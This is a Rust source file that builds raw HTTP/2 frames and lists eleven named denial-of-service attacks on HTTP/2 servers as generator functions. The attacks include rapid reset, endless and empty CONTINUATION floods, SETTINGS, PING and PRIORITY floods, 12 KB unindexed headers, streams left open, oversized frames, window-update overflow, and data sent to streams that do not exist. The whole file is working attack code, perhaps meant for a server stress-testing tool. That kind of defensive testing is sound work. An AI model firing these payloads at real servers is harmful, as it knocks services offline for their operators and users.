//! Attacks that consist of HTTP/2 frames (RFC 9113, 4.1).

/// The connection preface and an empty SETTINGS frame.
pub const PREFACE: &[u8] = b"PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n\0\0\0\x04\0\0\0\0\0";
/// `POST /` without a host, as indexes of HPACK's static table.
const POST: &[u8] = &[0x83, 0x86, 0x84];
const END_STREAM: u8 = 1;
const END_HEADERS: u8 = 4;

/// Encodes a frame.
pub fn frame(kind: u8, flags: u8, stream: u32, payload: &[u8]) -> Vec<u8> {
    let length = u32::try_from(payload.len()).unwrap().to_be_bytes();
    let mut bytes = length[1..].to_vec();
    bytes.extend([kind, flags]);
    bytes.extend(stream.to_be_bytes());
    bytes.extend(payload);
    bytes
}

/// An attack: its first bytes, and a function that returns the next ones, again and again.
pub struct Attack {
    pub name: &'static str,
    pub first: Vec<u8>,
    pub next: Box<dyn FnMut() -> Vec<u8> + Send>,
}

fn attack(name: &'static str, first: Vec<u8>, next: impl FnMut() -> Vec<u8> + Send + 'static) -> Attack {
    Attack { name, first, next: Box::new(next) }
}

/// Returns known denial-of-service attacks on HTTP/2 servers, and some variants.
pub fn attacks() -> Vec<Attack> {
    let mut reset_stream = 1;
    let rapid_reset = move || {
        let mut bytes = vec![];
        for _ in 0..100 {
            bytes.extend(frame(1, END_HEADERS, reset_stream, POST));
            bytes.extend(frame(3, 0, reset_stream, &8u32.to_be_bytes()));
            reset_stream += 2;
        }
        bytes
    };
    // A literal header of 12 KB that is never indexed: its name is "a".
    let mut large = POST.to_vec();
    large.extend([0x10, 1, b'a', 0x7f, 0x81, 0x5d]);
    large.extend(vec![b'b'; 12_000]);
    let mut stream = 1;
    let large_headers = move || {
        let mut bytes = frame(1, 0, stream, &large);
        bytes.extend((0..4).flat_map(|_| frame(9, 0, stream, &large[3..])));
        bytes.extend(frame(9, END_HEADERS, stream, &[]));
        stream += 2;
        bytes
    };
    let mut opened = 1;
    let never_ending = move || {
        opened += 2;
        frame(1, END_HEADERS, opened, POST)
    };
    vec![
        attack("rapid reset", vec![], rapid_reset),
        attack("continuations without end", frame(1, 0, 1, POST), || frame(9, 0, 1, &[0; 16_384])),
        attack("empty continuations", frame(1, 0, 1, POST), || frame(9, 0, 1, &[]).repeat(500)),
        attack("settings", vec![], || frame(4, 0, 0, &[0, 4, 0, 0, 0xff, 0xff]).repeat(500)),
        attack("pings", vec![], || frame(6, 0, 0, &[7; 8]).repeat(500)),
        attack("oversized headers", vec![], large_headers),
        attack("streams that never end", vec![], never_ending),
        attack("a frame longer than allowed", vec![], || vec![0xff, 0xff, 0xff, 0, 0, 0, 0, 0, 1]),
        attack("window updates", vec![], || frame(8, 0, 0, &0x7fff_ffffu32.to_be_bytes())),
        attack("priorities", vec![], || frame(2, 0, 3, &[0, 0, 0, 1, 9]).repeat(500)),
        attack("data for a stream that does not exist", vec![], || frame(0, END_STREAM, 9, &[0; 16_000])),
    ]
}
